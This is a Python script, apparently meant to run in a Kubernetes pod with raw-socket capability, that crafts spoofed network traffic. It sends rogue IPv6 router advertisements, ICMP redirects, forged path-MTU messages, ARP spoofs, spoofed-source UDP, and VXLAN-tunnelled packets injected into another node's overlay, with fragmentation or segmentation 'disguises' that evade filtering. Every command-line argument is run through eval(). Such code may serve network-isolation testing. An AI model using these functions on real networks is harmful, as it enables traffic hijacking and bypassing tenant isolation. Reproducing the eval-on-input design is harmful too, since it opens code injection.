"""Sends crafted packets from a pod's network namespace, and needs only NET_RAW. Each argument is a Python call of a function below."""
import socket
import struct
import sys

link = socket.socket(socket.AF_PACKET, socket.SOCK_DGRAM)
link.bind(("eth0", 0))
own_mac = link.getsockname()[4]
UDP_SEGMENT, IP_MTU_DISCOVER = 103, 10


def packed(address):
    return socket.inet_pton(socket.AF_INET6 if ":" in address else socket.AF_INET, address)


def with_checksum(data, offset, pseudo_header=b""):
    covered = pseudo_header + data + b"\0" * (len(data) % 2)
    checksum = 0xFFFF - sum(struct.unpack(f"!{len(covered) // 2}H", covered)) % 0xFFFF
    return data[:offset] + struct.pack("!H", checksum) + data[offset + 2 :]


def ip_packet(source, target, protocol, payload):
    addresses = packed(source) + packed(target)
    if ":" not in source:
        header = struct.pack("!BBHHHBBH", 0x45, 0, 20 + len(payload), 1, 0, 64, protocol, 0) + addresses
        return with_checksum(header, 10) + payload
    payload = with_checksum(payload, 6 if protocol == 17 else 2, addresses + struct.pack("!II", len(payload), protocol))
    return struct.pack("!IHBB", 6 << 28, len(payload), protocol, 255) + addresses + payload


def udp_packet(source, target, port, text):
    return ip_packet(source, target, 17, struct.pack("!4H", 67, port, 8 + len(text), 0) + text.encode())


def send_frame(node_mac, packet):
    link.sendto(packet, ("eth0", 0x86DD if packet[0] >> 4 == 6 else 0x0800, 0, 0, bytes.fromhex(node_mac.replace(":", ""))))


def raw_udp(node_mac, source, target, port, text):
    send_frame(node_mac, udp_packet(source, target, port, text))


def icmp(node_mac, source, target, message):
    is_ipv6 = ":" in source
    send_frame(node_mac, ip_packet(source, target, 58 if is_ipv6 else 1, message if is_ipv6 else with_checksum(message, 2)))


def advertise_router(node_mac, prefix):
    option = struct.pack("!BBBBIII", 3, 4, 64, 0xC0, 120, 120, 0) + packed(prefix)
    icmp(node_mac, "fe80::bad", "ff02::1", struct.pack("!BBHBBHII", 134, 0, 0, 64, 8, 120, 0, 0) + option)


def solicit_neighbor(node_mac, source, target):
    icmp(node_mac, source, target, struct.pack("!BBHI", 135, 0, 0, 0) + packed(target) + b"\1\1" + own_mac)


def echo_reply(source, target):
    """Returns an echo reply for an ICMP error to quote. The kernel accepts an error about an echo reply without looking for a socket."""
    return ip_packet(source, target, 58 if ":" in source else 1, bytes([129 if ":" in source else 0]) + bytes(7))


def redirect(node_mac, source, node, destination):
    if ":" in source:
        icmp(node_mac, source, node, struct.pack("!BBHI", 137, 0, 0, 0) + packed(source) + packed(destination))
    else:
        icmp(node_mac, source, node, struct.pack("!BBH", 5, 1, 0) + packed(source) + echo_reply(node, destination))


def lower_path_mtu(node_mac, source, node, destination):
    header = struct.pack("!BBHI", *((2, 0) if ":" in source else (3, 4)), 0, 1280)
    icmp(node_mac, source, node, header + echo_reply(node, destination))


def arp(operation, sender, target):
    message = struct.pack("!HHBBH", 1, 0x0800, 6, 4, operation) + own_mac + packed(sender) + own_mac + packed(target)
    link.sendto(message, ("eth0", 0x0806, 0, 0, b"\xff" * 6))


def udp_socket(target):
    return socket.socket(socket.AF_INET6 if ":" in target else socket.AF_INET, socket.SOCK_DGRAM)


def udp(target, port, text, source_port=0):
    sender = udp_socket(target)
    sender.bind(("", source_port))
    sender.sendto(text.encode(), (target, port))


def vxlan(target, port, node, forged, victim, text, disguise=None):
    """Sends a datagram with the source `forged` to port 7777 of `victim`, inside a VXLAN packet for the tunnel of `node`."""
    ethernet = b"\x02\xf1" + packed(node) + b"\x02\xf1\0\0\0\1\x08\x00"
    datagram = struct.pack("!II", 1 << 27, 244 << 8) + ethernet + udp_packet(forged, victim, 7777, text)
    sender = udp_socket(target)
    sender.setsockopt(socket.SOL_SOCKET, socket.SO_BROADCAST, 1)
    if disguise == "fragments":
        sender.setsockopt(socket.IPPROTO_IP, IP_MTU_DISCOVER, 0)
        datagram += bytes(3000)
    if disguise == "segments":
        sender.setsockopt(socket.IPPROTO_UDP, UDP_SEGMENT, len(datagram))
        datagram = bytes(len(datagram)) + datagram
    sender.sendto(datagram, (target, port))


for call in sys.argv[1:]:
    eval(call)
